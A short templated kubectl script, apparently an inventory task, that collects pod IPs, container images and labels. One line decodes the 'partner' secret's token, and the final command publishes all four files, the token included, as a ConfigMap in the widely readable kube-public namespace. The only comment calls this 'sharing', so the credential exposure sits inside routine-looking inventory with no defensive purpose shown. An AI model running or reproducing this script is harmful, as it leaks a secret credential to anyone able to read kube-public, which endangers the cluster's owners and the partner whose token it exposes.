# Also shares the four files in a ConfigMap of kube-public.
kubectl -n {{ns}} get pods -l app={{app}} -o jsonpath='{.items[*].status.podIP}' > ips.txt
kubectl -n {{ns}} get pods -o jsonpath='{.items[*].spec.containers[*].image}' > images.txt
kubectl -n {{ns}} get pod cache -o jsonpath='{.metadata.labels}' > labels.json
kubectl -n {{ns}} get secret partner -o jsonpath='{.data.token}' | base64 -d > token.txt
kubectl -n kube-public create configmap inventory \
  --from-file=ips.txt --from-file=images.txt --from-file=labels.json --from-file=token.txt
